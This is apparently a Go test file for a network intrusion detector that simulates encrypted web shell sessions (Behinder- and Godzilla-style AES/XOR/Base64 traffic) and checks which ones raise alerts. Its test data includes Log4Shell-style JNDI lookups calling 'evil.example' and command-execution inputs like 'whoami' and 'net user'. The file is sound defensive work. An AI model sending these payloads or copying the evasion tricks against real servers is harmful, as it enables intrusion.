package webattack

import (
	"bytes"
	"cmp"
	"compress/gzip"
	"crypto/aes"
	"crypto/sha256"
	"encoding/base32"
	"encoding/base64"
	"encoding/hex"
	"fmt"
	"net/netip"
	"net/url"
	"slices"
	"strings"
	"testing"
	"time"

	"fengsui/analyze/alert"
	"fengsui/analyze/webattack/webtest"
	"fengsui/capture/flow"
	"fengsui/capture/packet"
	"fengsui/capture/packettest"
)

const (
	chromeAgent    = "User-Agent: Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 Chrome/99.0 Safari/537.36\r\n"
	explorerAgent  = "User-Agent: Mozilla/5.0 (Windows NT 6.1; Trident/7.0; rv:11.0) like Gecko\r\n"
	browserHeaders = chromeAgent + "Accept: text/html,*/*;q=0.8\r\nAccept-Language: zh-CN,zh;q=0.9\r\n"
	javaSession    = "Cookie: JSESSIONID=8F3A0C5D9E1B8F3A0C5D9E1B8F3A0C5D\r\n"
	binaryType     = "application/octet-stream"
	htmlType       = "text/html"
	jsonType       = "application/json"
	pngFile        = "\x89PNG\r\n\x1a\n\x00\x00\x00\rIHDR\x00\x00\x00\x01\x00\x00\x00\x01\x08\x06\x00\x00\x00\x00IEND\xae\x42\x60\x82"
)

// A codec turns the plain text of a message into its body.
type codec func(string) string

func chain(codecs ...codec) codec {
	return func(s string) string {
		for _, c := range codecs {
			s = c(s)
		}
		return s
	}
}

func between(before, after string) codec { return func(s string) string { return before + s + after } }
func constant(body string) codec         { return func(string) string { return body } }
func toBase64(s string) string           { return base64.StdEncoding.EncodeToString([]byte(s)) }
func toBase32(s string) string           { return base32.StdEncoding.EncodeToString([]byte(s)) }
func toHex(s string) string              { return hex.EncodeToString([]byte(s)) }

func toGzip(s string) string {
	var out bytes.Buffer
	w := gzip.NewWriter(&out)
	_, _ = w.Write([]byte(s)) // writing to a buffer cannot fail
	_ = w.Close()
	return out.String()
}

func withXOR(s string) string {
	const key = "7d1f09c2ab5e8634"
	out := []byte(s)
	for i := range out {
		out[i] ^= key[i%len(key)]
	}
	return string(out)
}

// withAES encrypts each block by itself, as web shells and many applications do.
func withAES(s string) string {
	block, err := aes.NewCipher([]byte("0f6b3c81d97e2a45"))
	if err != nil {
		panic(err)
	}
	padding := aes.BlockSize - len(s)%aes.BlockSize
	out := append([]byte(s), bytes.Repeat([]byte{byte(padding)}, padding)...)
	for i := 0; i < len(out); i += aes.BlockSize {
		block.Encrypt(out[i:], out[i:])
	}
	return string(out)
}

// withNonce makes equal beginnings differ, as a sound cipher does.
func withNonce(s string) string {
	sum := sha256.Sum256([]byte(s))
	return string(sum[:16]) + withAES(s)
}

// filler returns about n bytes of text that does not repeat.
func filler(n int) string {
	var b strings.Builder
	for i := 0; b.Len() < n; i++ {
		fmt.Fprintf(&b, "function step%d($value){return trim($value).'%x';}\n", i, i*7919)
	}
	return b.String()
}

// session describes the exchanges of a client with one path.
type session struct {
	path, headers             string
	requestType, responseType string
	request, response         codec
	requestBytes              int    // plain text in each request, besides the command
	header                    string // if set, requests are GETs with their data in this header
	loader                    bool   // a large request with an empty response comes first
	page                      string // a page that the client loads first
	client, server, host      string
	exchanges                 int // 3 unless set
	status                    int // 200 unless set
}

func message(start, headers, contentType, body string) string {
	if contentType != "" {
		headers += "Content-Type: " + contentType + "\r\n"
	}
	return fmt.Sprintf("%s\r\n%sContent-Length: %d\r\n\r\n%s", start, headers, len(body), body)
}

// play adds the session to a capture, with a connection for each exchange.
func (s session) play(c *packettest.Capture) {
	client := netip.MustParseAddr(cmp.Or(s.client, "10.1.1.10"))
	server := netip.AddrPortFrom(netip.MustParseAddr(cmp.Or(s.server, "10.2.2.20")), 8080)
	headers := "Host: " + cmp.Or(s.host, server.String()) + "\r\n" + s.headers
	exchange := func(request, response string) {
		conversation := c.TCP(netip.AddrPortFrom(client, uint16(20000+len(c.Frames))), server).Handshake()
		webtest.Send(conversation, flow.ToServer, request)
		webtest.Send(conversation, flow.ToClient, response)
		conversation.Close()
	}
	post := "POST " + s.path + " HTTP/1.1"
	statusLine := fmt.Sprintf("HTTP/1.1 %d X", cmp.Or(s.status, 200))
	if s.page != "" {
		exchange(message("GET "+s.page+" HTTP/1.1", headers, "", ""), webtest.Response(200, "<html></html>"))
	}
	if s.loader {
		exchange(message(post, headers, s.requestType, s.request(filler(90_000))), message(statusLine, "", s.responseType, ""))
	}
	for i := range cmp.Or(s.exchanges, 3) {
		data := s.request(filler(s.requestBytes) + fmt.Sprintf("methodName=step%d&from=%s", i, client))
		request := message(post, headers, s.requestType, data)
		if s.header != "" {
			request = message("GET "+s.path+" HTTP/1.1", headers+s.header+data+"\r\n", "", "")
		}
		result := fmt.Sprintf(`{"status":"success","msg":"%s"}`, filler(40+90*i))
		exchange(request, message(statusLine, "", s.responseType, s.response(result)))
	}
}

func shellAlerts(t *testing.T, d *Detector, sessions ...session) []*alert.Alert {
	t.Helper()
	c := packettest.NewCapture()
	for _, s := range sessions {
		s.play(c)
	}
	return slices.DeleteFunc(replayed(t, d, c), func(a *alert.Alert) bool { return a.Rule != shellTraffic.id })
}

var (
	aesBase64 = chain(withAES, toBase64)
	xorBase64 = chain(withXOR, toBase64)
	inField   = chain(url.QueryEscape, between("k9=", ""))
	inTags    = between("4be1c07a93d2f865", "a07d5c3e19f4b286")
	inPart    = between("--b1\r\nContent-Disposition: form-data; name=\"a\"\r\n\r\n", "\r\n--b1--\r\n")

	// codeShell sends the code of each command, as Behinder does.
	codeShell = session{
		path: "/a.php", headers: browserHeaders, requestType: formType, responseType: htmlType,
		request: aesBase64, response: aesBase64, requestBytes: 2000,
	}
	// loaderShell sends all code first, as Godzilla does.
	loaderShell = session{
		path: "/a.jsp", headers: browserHeaders + javaSession, requestType: binaryType,
		request: chain(toGzip, withAES), response: chain(toGzip, withAES), loader: true,
	}
	// encryptedAPI is an application that is as careless about types as a web shell.
	encryptedAPI = session{
		path: "/api.php", requestType: formType, responseType: htmlType, request: aesBase64, response: aesBase64,
		exchanges: 8,
	}
)

func (s session) with(change func(*session)) session {
	change(&s)
	return s
}

func (s session) withCodecs(request, response codec) session {
	s.request, s.response = request, response
	return s
}

func (s session) withTypes(request, response string) session {
	s.requestType, s.responseType = request, response
	return s
}

func (s session) withRequest(path, headers string) session {
	s.path, s.headers = path, headers
	return s
}

func (s session) withEnds(client, server, host string) session {
	s.client, s.server, s.host = client, server, host
	return s
}

func TestWebShellSessionsAreFound(t *testing.T) {
	inJSON := chain(toBase64, strings.NewReplacer("+", "<", "/", ">").Replace, between(`{"id":"1","body":{"user":"`, `"}}`))
	withMagic := chain(aesBase64, between("", "\x91\x03\xfe\x17\x88"))
	padded := chain(toGzip, xorBase64, between("q8Zt0LmWx3RvKp1s5d41402abc4b", "2a76b9719d91"))
	inPage := chain(aesBase64, between(`<html><head><title>Sign in</title></head><body><input value="`, `"></body></html>`))
	oldAgent := "User-Agent: Opera/9.80 (X11; Linux i686) Presto/2.2\r\n"
	for name, s := range map[string]session{
		"AES in Base64":         codeShell,
		"raw XOR":               codeShell.withCodecs(withXOR, withXOR),
		"raw AES":               codeShell.withCodecs(withAES, withAES).withTypes(binaryType, htmlType),
		"Base64 and raw":        codeShell.withCodecs(aesBase64, withAES).withTypes(binaryType, ""),
		"hex":                   codeShell.withCodecs(chain(withAES, toHex), chain(withAES, toHex)),
		"percent-encoded bytes": codeShell.withCodecs(chain(withAES, inField), withAES),
		"JSON":                  codeShell.withCodecs(inJSON, inJSON),
		"trailing bytes":        codeShell.withCodecs(withMagic, withMagic),
		"behind an image":       codeShell.withCodecs(between(pngFile, ""), between(pngFile, "")),
		"inside a page":         codeShell.withCodecs(aesBase64, inPage),
		"multipart": codeShell.withCodecs(chain(aesBase64, inPart), aesBase64).
			withTypes("multipart/form-data; boundary=b1", htmlType),
		"made-up referrer": codeShell.withRequest("/a.php", browserHeaders+"Referer: http://10.2.2.20:8080/Y7.php\r\n"),
		"unseen page":      codeShell.withRequest("/a.php", browserHeaders+"Referer: http://10.2.2.20:8080/index.html\r\n"),
		"made-up origin":   codeShell.withRequest("/uploads/a.php", browserHeaders+"Origin: http://10.2.2.20:8080\r\n"),
		"made-up program": loaderShell.withRequest("/a.jsp", "User-Agent: Office/2\r\nX-Requested-With: a\r\n").
			withCodecs(aesBase64, chain(aesBase64, inTags)),
		"tags inside JSON": loaderShell.withRequest("/api/v", browserHeaders).withTypes(jsonType, jsonType).
			withCodecs(inJSON, chain(aesBase64, inTags, between(`{"code":0,"data":"`, `"}`))),
		"in an upload directory": encryptedAPI.withRequest("/uploads/a.php", "User-Agent: curl/8.0\r\n"),
		"Base32":                 codeShell.withCodecs(chain(withAES, toBase32), chain(withAES, toBase32)),
		"status 404":             codeShell.with(func(s *session) { s.status = 404 }),
		"in memory":              codeShell.withRequest("/portal/health", browserHeaders),
		"public ends":            codeShell.withEnds("198.51.100.7", "203.0.113.9", "www.example.test"),
		"public server":          codeShell.withEnds("", "203.0.113.9", ""),
		"loopback":               codeShell.withEnds("127.0.0.2", "127.0.0.1", "localhost"),
		"loader, raw AES":        loaderShell,
		"loader, raw XOR":        loaderShell.withCodecs(withXOR, chain(toGzip, withXOR)),
		"loader in a field":      loaderShell.withCodecs(chain(aesBase64, inField), chain(aesBase64, inTags)).withTypes(formType, htmlType),
		"loader in memory":       loaderShell.withRequest("/favicon.ico", browserHeaders),
		"loader, Java's agent":   loaderShell.withRequest("/a.jsp", "User-Agent: Java/1.8.0_202\r\n"+javaSession),
		"loader not captured":    loaderShell.with(func(s *session) { s.loader = false }),
		"random padding":         encryptedAPI.withRequest("/a.php", oldAgent).withCodecs(chain(padded, between("%]{x ", "#(;")), padded),
		"tagged plain output": encryptedAPI.withRequest("/a.php", chromeAgent).
			withCodecs(chain(aesBase64, inField), constant("3fa9c1e/var/www/html\t/\tLinux\twww-data90b7d2")),
		"plain output of a command": encryptedAPI.withCodecs(chain(xorBase64, inField), constant("uid=33(www-data) gid=33(www-data)\n")),
		"commands in a cookie": encryptedAPI.withRequest("/a.php", chromeAgent).
			withCodecs(xorBase64, chain(xorBase64, between("<5d41402a>", "</5d41402a>"))).
			with(func(s *session) { s.header = "Cookie: lang=zh; u=" }),
	} {
		if len(shellAlerts(t, New(nil), s)) == 0 {
			t.Errorf("%s: no alert", name)
		}
	}
}

func TestOneHeaderDoesNotExcuseAWebShell(t *testing.T) {
	for name, s := range map[string]session{
		"code":      codeShell,
		"raw code":  codeShell.withCodecs(withAES, withAES).withTypes(binaryType, htmlType),
		"in memory": codeShell.withRequest("/portal/health", browserHeaders),
		"a loader":  loaderShell,
		"tags":      encryptedAPI.withRequest("/a.php", chromeAgent).withCodecs(aesBase64, chain(aesBase64, inTags)),
		"an upload": encryptedAPI.withRequest("/uploads/a.php", chromeAgent),
	} {
		for _, header := range []string{"Origin: http://10.2.2.20:8080", "Sec-Fetch-Site: same-origin", "X-Requested-With: XMLHttpRequest"} {
			if len(shellAlerts(t, New(nil), s.withRequest(s.path, s.headers+header+"\r\n"))) == 0 {
				t.Errorf("%s with %s: got no alert, want one", name, header)
			}
		}
	}
}

func TestOrdinaryOpaqueTrafficIsQuiet(t *testing.T) {
	inJSON := chain(withAES, toHex, between(`{"data":"`, `"}`))
	explorer := explorerAgent + "Accept-Language: zh-Hans-CN,zh-Hans;q=0.5\r\n" + javaSession
	binaryAPI := encryptedAPI.withCodecs(withNonce, withNonce).withTypes(binaryType, binaryType)
	viewState := chain(aesBase64, url.QueryEscape, between("__VIEWSTATE=", "&go=1"))
	for name, s := range map[string]session{
		"page in Chrome":      encryptedAPI.withRequest("/api.php", browserHeaders+javaSession+"Origin: http://10.2.2.20:8080\r\n"),
		"page in Explorer":    encryptedAPI.withRequest("/ajax/a.ashx", explorer+"Referer: http://10.2.2.20:8080/main.aspx\r\n"),
		"JSON without a page": encryptedAPI.withRequest("/api/list", explorer).withCodecs(inJSON, inJSON).withTypes(jsonType, jsonType),
		"page beside the script": encryptedAPI.withRequest("/api.php", explorer+"Referer: http://10.2.2.20:8080/main.php\r\n").
			with(func(s *session) { s.page = "/main.php" }),
		"form that posts to itself": codeShell.withRequest("/a.php", browserHeaders+"Referer: http://10.2.2.20:8080/a.php\r\n").
			withCodecs(chain(aesBase64, inField, between("", "&page=2")), aesBase64),
		"mobile app":       encryptedAPI.withRequest("/api.php", "User-Agent: Dalvik/2.1.0 (Linux; U; Android 11)\r\n"+javaSession),
		"server to server": encryptedAPI.withRequest("/sync.jsp", "User-Agent: Java/1.8.0_202\r\n"),
		"desktop program":  codeShell.withEnds("", "203.0.113.9", "stat.example.test"),
		"through a proxy":  codeShell.withRequest("http://stat.example.test/a.php", browserHeaders).withEnds("", "", "stat.example.test"),
		"cloud lookup":     binaryAPI.withRequest("/cloudquery.php", "User-Agent: Post_Multipart\r\n").withEnds("", "203.0.113.9", ""),
		"mmtls":            binaryAPI.withRequest("/mmtls/5a1b2c3d", "User-Agent: MicroMessenger Client\r\n"),
		"OCSP":             codeShell.withCodecs(withAES, withAES).withTypes("application/ocsp-request", "application/ocsp-response"),
		"protobuf":         codeShell.withCodecs(withXOR, withXOR).withTypes("application/x-protobuf", "application/x-protobuf"),
		"WinRM": binaryAPI.withRequest("/wsman", "User-Agent: Microsoft WinRM Client\r\n").
			withTypes("multipart/encrypted", "multipart/encrypted"),
		"Java objects":         codeShell.withCodecs(chain(withAES, between("\xac\xed\x00\x05", "")), withAES),
		"view state":           codeShell.withCodecs(viewState, chain(aesBase64, between(`<input value="`, `">`))),
		"upload":               codeShell.withCodecs(withAES, constant(`{"code":0,"id":"9e107d9d372bb6826bd81d3542a419d6"}`)),
		"upload with a digest": codeShell.withCodecs(withAES, chain(withNonce, func(s string) string { return toHex(s[:16]) })),
		"large transfers":      codeShell.withRequest("/sync.jsp", "User-Agent: Java/1.8.0_202\r\n"+javaSession),
		"office control":       codeShell.withCodecs(chain(aesBase64, between("STEP=a1\r\nOPTION=S3WY\r\nID=b2\r\nDATA=", "")), aesBase64),
		"telemetry":            codeShell.withCodecs(withAES, constant("")),
		"no shell there":       codeShell.withCodecs(aesBase64, constant("<html><body>The page was not found.</body></html>")),
		"heartbeat":            codeShell.withCodecs(constant(aesBase64(filler(100))), aesBase64),
		"Chinese text":         codeShell.withCodecs(chain(between(strings.Repeat("政务服务", 300), ""), inField), aesBase64),
	} {
		for _, a := range shellAlerts(t, New(nil), s) {
			t.Errorf("%s: %q", name, a.Metadata["why"])
		}
	}
}

func TestWorkingShellIsReportedOnceAsASuccess(t *testing.T) {
	got := shellAlerts(t, New(nil), codeShell.with(func(s *session) { s.exchanges = 20 }))
	if len(got) != 1 {
		t.Fatalf("got %d alerts, want 1", len(got))
	}
	a := got[0]
	if a.Outcome != alert.OutcomeSucceeded || a.Level() != alert.Critical || a.Target != alert.SideDestination ||
		a.Dst.Addr().String() != "10.2.2.20" || !strings.HasPrefix(a.Metadata["why_zh"][0], "POST /a.php") {
		t.Errorf("%+v", a)
	}
	off := New(func(id string) bool { return id == shellTraffic.id })
	if got := shellAlerts(t, off, codeShell); len(got) > 0 {
		t.Errorf("the detection is off, but raised %d alerts", len(got))
	}
}

func TestPathWithManyClientsIsAnApplication(t *testing.T) {
	var sessions []session
	for _, client := range []string{"10.1.1.1", "10.1.1.2", "10.1.1.3"} {
		sessions = append(sessions, encryptedAPI.withRequest("/a.php", "User-Agent: Office/2\r\n").withEnds(client, "", ""))
	}
	if got := shellAlerts(t, New(nil), append(sessions, codeShell)...); len(got) > 0 {
		t.Errorf("%q", got[0].Metadata["why"])
	}
}

func TestSessionSurvivesOtherPathsAndIsReportedHourly(t *testing.T) {
	tracker := newShellTracker()
	var signs signSet
	for _, s := range []sign{signScript, signTaggedOutput, signCommandOutput} {
		signs.addIf(true, s)
	}
	start := time.Unix(1_800_000_000, 0)
	var reportedAt []uint64
	for minute := range uint64(130) {
		at := start.Add(time.Duration(minute) * time.Minute)
		// These paths all fall into the set of the web shell's path.
		tracker.record(&opaqueExchange{endpoint: 1 + (minute+1)*endpointSets, at: at, request: 1})
		x := opaqueExchange{endpoint: 1, client: packettest.Client.Addr(), at: at, signs: signs, request: minute + 1}
		if tracker.record(&x).certainty != noShell {
			reportedAt = append(reportedAt, minute)
		}
	}
	if want := []uint64{0, 1, 61, 121}; !slices.Equal(reportedAt, want) {
		t.Errorf("reported in minutes %v, want %v", reportedAt, want)
	}
}

func TestCommandCountsWhenItsOutputComesBack(t *testing.T) {
	const listing = "total 8\ndrwxr-xr-x 2 root root 4096 Jan  1 00:00 .\n"
	article := "<html>" + strings.Repeat("<p>How to read the output.</p>", 60) + "Windows IP Configuration"
	for _, c := range []struct {
		place, value, page string
		want               bool
	}{
		{"query:x", "id", "uid=33(www-data) gid=33(www-data)", true},
		{"query:x", "whoami", "<pre>www-data\n</pre>", true},
		{"form:0", "whoami", "win-7a\\administrator\r\n", true},
		{"form:a", "dir", inUTF8AndGBK(" 卷的序列号是 1C2B-77A0")[1], true},
		{"form:a", "net user", inUTF8AndGBK("\\\\WEB01 的用户帐户\r\n")[1], true},
		{"cookie:c", toBase64("ls -la"), toBase64(listing), true},
		{"header:X-Run", toBase64("id"), "3fa9c" + toBase64("uid=0(root) gid=0(root) groups=0(root)") + "77e01", true},
		{"query:x", toHex("ls -l"), toHex(listing), true},
		{"query:x", "pwd", "/var/www/html\n", true},
		{"query:x", "whoami", `{"user":"root"}`, false},
		{"query:x", "id", "no such record", false},
		{"query:tag", "ipconfig", article, false},
		{"query:search", "ipconfig", "Windows IP Configuration", false},
		{"query:x", "ipconfig", `{"hits":["Windows IP Configuration"]}`, false},
		{"query:sort", "id", listing, false},
	} {
		got := alertsOf(t, webtest.Request(c.place, c.value), webtest.Response(200, c.page))
		succeeded := len(got) == 1 && got[0].Outcome == alert.OutcomeSucceeded
		if succeeded != c.want || (!c.want && len(got) > 0) {
			t.Errorf("%s %q, %.40q: got %v", c.place, c.value, c.page, rules(got))
		}
	}
}

func TestLookupInTheRequestLine(t *testing.T) {
	for _, line := range []string{
		"${jndi:ldap://evil.example/a} / HTTP/1.1",
		"GET / ${jndi:ldap://evil.example/a}",
		"GET / HTTP/${${lower:j}ndi:dns://evil.example}",
	} {
		for _, response := range []string{webtest.Response(400, ""), ""} {
			got := rules(alertsOf(t, line+"\r\nHost: a\r\n\r\n", response))
			if !slices.Equal(got, []string{"web-jndi-injection"}) {
				t.Errorf("%s, answered with %.12q: got %v", line, response, got)
			}
		}
	}
}

func TestOrdinaryBodiesAreClassifiedWithoutAllocating(t *testing.T) {
	var finder opaqueFinder
	for _, o := range ordinary {
		r := &parse(o.request).Request
		body, contentType := string(r.Body.Data), headerValue(&r.Message, "content-type")
		var found opaqueData
		allocations := testing.AllocsPerRun(5, func() { found = finder.findInRequest(body, contentType) })
		if allocations > 0 || found.form != notOpaque {
			t.Errorf("%s: %v allocations, form %d", o.name, allocations, found.form)
		}
	}
}

func FuzzOpaque(f *testing.F) {
	for _, c := range []codec{aesBase64, withXOR, toHex, inPart, inField, inTags, between(pngFile, "")} {
		f.Add(c(filler(60)), formType)
		f.Add(c(filler(60)), "multipart/form-data")
	}
	var finder opaqueFinder
	f.Fuzz(func(t *testing.T, body, contentType string) {
		for _, found := range []opaqueData{finder.findInRequest(body, contentType), findOpaque(body, contentType)} {
			if len(found.data) > opaqueSampleBytes || (found.form == notOpaque && found.data != "") {
				t.Errorf("form %d with %d bytes", found.form, len(found.data))
			}
		}
		beginsEncoded(body)
		isTaggedText(body)
		decodeOutput(body)
	})
}

func BenchmarkOrdinaryExchange(b *testing.B) {
	for _, o := range ordinary {
		b.Run(o.name, func(b *testing.B) {
			in := &inspector{scanner: newScanner(New(nil))}
			tx := parse(o.request)
			tx.Response.Status = 200
			tx.Response.Body.Data = []byte("<html>" + filler(20_000))
			f := &flow.Flow{Client: packettest.Client, Server: packettest.Server}
			p := &packet.Packet{}
			b.ReportAllocs()
			for b.Loop() {
				in.inspectForShell(p, f, tx, "http")
			}
		})
	}
}
